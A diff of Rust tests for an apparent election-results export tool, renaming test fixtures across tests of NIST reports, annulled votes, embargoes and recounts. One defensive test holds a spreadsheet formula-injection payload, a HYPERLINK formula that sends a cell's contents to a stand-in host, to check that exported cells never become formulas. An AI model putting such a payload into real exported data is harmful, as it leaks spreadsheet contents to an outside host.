@@ -56,7 +56,7 @@ fn names(value: &Value, ids: &mut Vec<String>, references: &mut Vec<String>) {
 
 #[test]
 fn nist_export_references_resolve_and_its_figures_match_the_results() {
-    let world = World::finished();
+    let world = World::finished_1();
     let shown = results(&world.state);
     let report = report(&world, &shown);
     let mut ids = Vec::new();
@@ -99,7 +99,7 @@ fn act(effect: ActEffect) -> LegalAct {
 
 #[test]
 fn votes_at_stations_of_an_annulled_constituency_are_void() {
-    let mut world = World::finished();
+    let mut world = World::finished_1();
     let act = world.scribe.write(Scope::Constituency(1), &[&key("cec/record")], &act(ActEffect::Annul)).unwrap();
     assert!(world.submit(act).is_accepted());
     let tables = tables(&results(&world.state), world.state.definition(), &stamp(&world)).unwrap();
@@ -119,7 +119,7 @@ fn votes_at_stations_of_an_annulled_constituency_are_void() {
 
 #[test]
 fn nist_units_still_add_up_to_the_total_after_a_station_is_annulled() {
-    let mut world = World::finished();
+    let mut world = World::finished_1();
     let act = world.scribe.write(Scope::Station(1), &[&key("cec/record")], &act(ActEffect::Annul)).unwrap();
     assert!(world.submit(act).is_accepted());
     let report = report(&world, &results(&world.state));
@@ -132,7 +132,7 @@ fn nist_units_still_add_up_to_the_total_after_a_station_is_annulled() {
 
 #[test]
 fn no_cell_of_a_table_is_a_formula() {
-    let world = World::finished();
+    let world = World::finished_1();
     let mut shown = results(&world.state);
     let evil = "=HYPERLINK(\"http://example.com/?\"&A1)";
     shown.acts.push(ActView {
@@ -181,7 +181,7 @@ fn rows(table: &Table, form: Form) -> Vec<BTreeMap<String, String>> {
 
 #[test]
 fn units_sheet_adds_up_to_the_result_and_machine_readable_output_has_only_units() {
-    let world = World::finished();
+    let world = World::finished_1();
     let shown = results(&world.state);
     let made = result_tables(&shown, world.state.definition(), &stamp(&world), Language::En);
     let people = rows(&made[2].1, Form::Csv);
@@ -203,7 +203,7 @@ fn units_sheet_adds_up_to_the_result_and_machine_readable_output_has_only_units(
 /// A journalist opens the table on election night, when one of two units has reported.
 #[test]
 fn partial_counts_are_not_exported_as_the_final_result() {
-    let mut world = World::prepared().opened();
+    let mut world = World::version_1().opened();
     world.vote();
     world.count_and_close();
     world.time_ms = EMBARGO_MS;
@@ -228,7 +228,7 @@ fn partial_counts_are_not_exported_as_the_final_result() {
 
 #[test]
 fn exports_name_no_winner_during_a_recount() {
-    let mut world = World::finished();
+    let mut world = World::finished_1();
     let output = |world: &World| {
         let shown = results(&world.state);
         let made = result_tables(&shown, world.state.definition(), &stamp(world), Language::En);
